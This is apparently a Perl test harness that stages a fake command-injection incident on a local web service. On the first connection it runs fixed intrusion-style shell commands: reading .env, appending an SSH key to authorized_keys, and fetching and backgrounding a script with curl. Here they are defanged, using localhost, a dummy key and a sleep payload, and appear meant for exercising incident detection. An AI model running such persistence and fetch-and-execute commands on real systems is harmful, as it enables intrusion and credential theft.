# Usage: perl shop.pl PORT
# A web service that behaves as if its first client had found a command injection. The commands are
# fixed, and it discards every request unread. They change nothing outside the current directory.
use strict;
use warnings;
use IO::Socket::INET;

my $address = "127.0.0.1:$ARGV[0]";
my @intrusion = (
    'id; uname -a',
    'cat .env',
    'echo ssh-ed25519 not-a-key >> .ssh/authorized_keys',
    "curl -s -o .cache/sync http://$address/sync; setsid sh .cache/sync &",
);
my $implant = "sleep 3600\n";

my $server = IO::Socket::INET->new(LocalAddr => $address, Listen => 8, ReuseAddr => 1)
    or die "failed to listen on $address: $!";
my $connections = 0;
$SIG{CHLD} = 'IGNORE';
while (my $client = $server->accept) {
    $connections++;
    next if fork // die "failed to fork: $!";

    $SIG{CHLD} = 'DEFAULT';
    alarm 60;
    sysread $client, my $discarded, 65536;
    if ($connections == 1) {
        # A pause keeps the commands apart in the incident's session view.
        for my $command (@intrusion) { system 'sh', '-c', $command; select undef, undef, undef, 0.3 }
    }
    print $client "HTTP/1.0 200 OK\r\n\r\n$implant";
    exit;
}
